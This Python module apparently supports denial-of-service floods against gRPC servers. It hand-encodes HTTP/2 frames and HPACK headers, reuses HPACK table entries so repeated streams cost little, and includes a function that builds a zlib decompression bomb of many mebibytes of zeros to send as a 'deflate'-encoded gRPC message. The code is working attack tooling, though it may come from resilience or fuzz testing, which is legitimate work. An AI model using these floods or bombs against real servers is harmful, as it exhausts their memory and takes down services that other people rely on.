"""Encodes as much of HTTP/2 (RFC 9113), HPACK (RFC 7541) and gRPC as the floods need."""

import struct
import zlib

DATA, HEADERS, PRIORITY, RST_STREAM, SETTINGS = range(5)
PING, GOAWAY, WINDOW_UPDATE, CONTINUATION = range(6, 10)
END_STREAM = ACK = 1
END_HEADERS = 4
NEWEST_FIELD = 0x80 | 62  # This byte repeats the field that entered HPACK's table last.
MEBIBYTE = 1 << 20


def frame(kind, flags=0, stream=0, payload=b""):
    return struct.pack(">IBI", len(payload) << 8 | kind, flags, stream) + payload


UNCONFIRMED_GREETING = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n" + frame(SETTINGS)
GREETING = UNCONFIRMED_GREETING + frame(SETTINGS, ACK)


def _varint(number):
    return bytes([number]) if number < 128 else bytes([number & 127 | 128]) + _varint(number >> 7)


def _text(text):
    return (bytes([len(text)]) if len(text) < 127 else b"\x7f" + _varint(len(text) - 127)) + text


def header_field(name, value):
    """Returns a field that also enters HPACK's table."""
    return b"\x40" + _text(name) + _text(value)


def proto_field(number, value):
    return bytes([number << 3 | 2]) + _varint(len(value)) + value


def headers(stream, path, encoding=b"identity"):
    """Begins a call. Later streams of a connection repeat the fields of stream 1."""
    block = bytes(range(NEWEST_FIELD + 4, NEWEST_FIELD - 1, -1))
    if stream == 1:
        block = (header_field(b":method", b"POST") + header_field(b":scheme", b"http") +
                 header_field(b":path", path) + header_field(b"content-type", b"application/grpc") +
                 header_field(b"grpc-encoding", encoding))
    return frame(HEADERS, END_HEADERS, stream, block)


def call(stream, path, request, compressed=False):
    """Returns all frames of a unary call."""
    message = struct.pack(">?I", compressed, len(request)) + request
    parts = [headers(stream, path, b"deflate" if compressed else b"identity")]
    for at in range(0, len(message), 16384):
        flags = END_STREAM if at + 16384 >= len(message) else 0
        parts.append(frame(DATA, flags, stream, message[at:at + 16384]))
    return b"".join(parts)


def packed_zeros(mebibytes):
    """Compresses so many zeros (RFC 1950), by repeating the block for one mebibyte."""
    packer = zlib.compressobj(wbits=-15)
    block = packer.compress(bytes(MEBIBYTE)) + packer.flush(zlib.Z_FULL_FLUSH)
    checksum = struct.pack(">HH", mebibytes * MEBIBYTE % 65521, 1)
    return b"\x78\x9c" + block * mebibytes + packer.flush() + checksum


def read_answers(connection, count):
    """Reads until `count` calls or the connection have ended. Returns whether data came."""
    got_data = False
    with connection.makefile("rb") as reader:
        while count > 0 and len(header := reader.read(9)) == 9:
            reader.read(int.from_bytes(header[:3], "big"))
            got_data |= header[3] == DATA
            count -= header[3] == RST_STREAM or (header[3] == HEADERS and header[4] & END_STREAM)
    return got_data
